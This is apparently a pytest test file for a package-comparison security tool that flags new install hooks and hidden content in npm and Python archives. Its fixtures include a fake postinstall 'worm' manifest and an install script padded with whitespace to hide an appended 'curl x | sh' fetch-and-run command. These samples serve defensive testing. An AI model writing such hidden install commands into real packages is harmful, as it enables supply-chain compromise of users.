# SPDX-License-Identifier: Apache-2.0
"""What people see of two files, as the command prints it."""

import json
from collections.abc import Mapping
from pathlib import Path

import pytest

from quorumseal.cli.main import main
from tests.signer_agent.inspection.archives import entry, tgz

pytestmark = pytest.mark.slow

MANIFEST = '{"name": "widget", "version": "1.0.0"}'
WORM = '{"name": "widget", "version": "1.0.1", "scripts": {"postinstall": "node bundle.js"}}'


def pack(path: Path, files: Mapping[str, str]) -> str:
    path.write_bytes(tgz(*(entry(f"package/{name}", text) for name, text in files.items())))
    return str(path)


def test_the_output_starts_with_the_verdict_followed_by_the_new_install_script(
    tmp_path: Path, capsys: pytest.CaptureFixture[str]
) -> None:
    old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST})
    new = pack(tmp_path / "new.tgz", {"package.json": WORM})
    assert main(["compare", old, new]) == 3
    answer, change, *details = capsys.readouterr().out.splitlines()
    assert answer == "✗ Found 1 warning for new.tgz."
    assert change == "  ✗ New code that runs automatically whenever the package is installed"
    assert details[:2] == ["    │ package.json", "    │ + postinstall: node bundle.js"]


def test_a_clean_update_is_not_called_safe_and_a_single_archive_is_treated_as_all_new(
    tmp_path: Path, capsys: pytest.CaptureFixture[str]
) -> None:
    old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST, "index.js": "1"})
    new = pack(tmp_path / "new.tgz", {"package.json": MANIFEST, "index.js": "2"})
    assert main(["compare", old, new, "--json"]) == 0
    assert json.loads(capsys.readouterr().out)["has_warnings"] is False
    assert main(["compare", old, new]) == 0
    assert capsys.readouterr().out.startswith("? Quorumseal does not")
    first = pack(tmp_path / "first.tgz", {"package.json": WORM})
    assert main(["compare", first]) == 3
    assert "✗ New code that runs automatically" in capsys.readouterr().out


def test_whitespace_padding_in_an_install_script_is_collapsed_so_the_command_stays_visible(
    tmp_path: Path, capsys: pytest.CaptureFixture[str]
) -> None:
    hidden = "node a.js" + "\n" * 60 + " " * 400 + "; curl x | sh"
    new = pack(tmp_path / "new.tgz", {"package.json": json.dumps({"scripts": {"install": hidden}})})
    main(["compare", pack(tmp_path / "old.tgz", {"package.json": MANIFEST}), new])
    lines = capsys.readouterr().out.splitlines()
    assert lines[3] == "    │ + install: node a.js \\n ; curl x | sh"


@pytest.mark.parametrize("character", ["\f", "\r", "\u2028"])
def test_a_character_that_ends_a_comment_stays_visible_in_the_line_under_a_warning(
    tmp_path: Path, capsys: pytest.CaptureFixture[str], character: str
) -> None:
    old, new = (
        pack(tmp_path / f"{len(text)}.tar.gz", {"setup.py": text}) for text in ("", f"#{character}spy")
    )
    main(["compare", old, new])
    assert f"│ + #⟨U+{ord(character):04X}⟩spy" in capsys.readouterr().out


@pytest.mark.parametrize("options", [[], ["--diff"]])
def test_a_name_that_is_too_long_to_sign_is_a_warning_in_every_output(
    tmp_path: Path, capsys: pytest.CaptureFixture[str], options: list[str]
) -> None:
    name = "/".join(["d" * 70] * 3) + "/logo.bin"
    old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST, name: "\0\1"})
    new = pack(tmp_path / "new.tgz", {"package.json": MANIFEST, name: "\0\2"})
    command = ["compare", old, new, *options]
    message = "More files were not inspected than an approval can name"

    assert main(command) == 3
    headline, *lines = capsys.readouterr().out.splitlines()
    assert headline.startswith("! ")
    assert f"  ! {message}" in lines

    assert main([*command, "--json"]) == 3
    result = json.loads(capsys.readouterr().out)
    assert result["has_warnings"] is True
    first = result["findings"][0]
    assert (first["severity"], first["message"]) == ("warning", message)
    assert name in first["details"][0]

    page = tmp_path / "page.html"
    assert main([*command, "--html", str(page)]) == 3
    assert "Found 1 warning." in page.read_text()
    assert f"<b>{message}</b>" in page.read_text()


@pytest.mark.parametrize("options", [[], ["--diff"]])
def test_the_warning_about_a_full_page_counts_only_if_a_page_is_written(
    tmp_path: Path, capsys: pytest.CaptureFixture[str], options: list[str]
) -> None:
    old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST, "notes.txt": ""})
    new = pack(tmp_path / "new.tgz", {"package.json": MANIFEST, "notes.txt": "a\n" * 19_900})
    command = ["compare", old, new, *options, "--json"]
    assert main(command) == 0
    capsys.readouterr()

    page = tmp_path / "page.html"
    assert main([*command, "--html", str(page)]) == 3
    assert "Found 1 warning." in page.read_text()
    assert json.loads(capsys.readouterr().out)["findings"][0]["code"] == "page-full"


@pytest.mark.parametrize("options", [[], ["--diff"]])
def test_archives_with_the_same_files_get_a_warning_only_if_their_bytes_differ(
    tmp_path: Path, capsys: pytest.CaptureFixture[str], options: list[str]
) -> None:
    own = pack(tmp_path / "own.tgz", {"a": "1", "b": "2"})
    reordered = pack(tmp_path / "reordered.tgz", {"b": "2", "a": "1"})
    changed = pack(tmp_path / "changed.tgz", {"a": "1", "b": "3"})
    assert main(["compare", own, own, *options]) == 0
    assert main(["compare", own, changed, *options]) == 0
    assert "diffoscope" not in capsys.readouterr().out

    assert main(["compare", own, reordered, *options]) == 3
    assert "diffoscope" in capsys.readouterr().out


def test_archives_that_cannot_be_read_are_not_said_to_have_the_same_files(
    tmp_path: Path, capsys: pytest.CaptureFixture[str]
) -> None:
    for name in "a", "b":
        (tmp_path / f"{name}.tgz").write_bytes(tgz(entry("file", name * 5000))[:30])
    assert main(["compare", str(tmp_path / "a.tgz"), str(tmp_path / "b.tgz")]) == 3
    assert "same files" not in capsys.readouterr().out
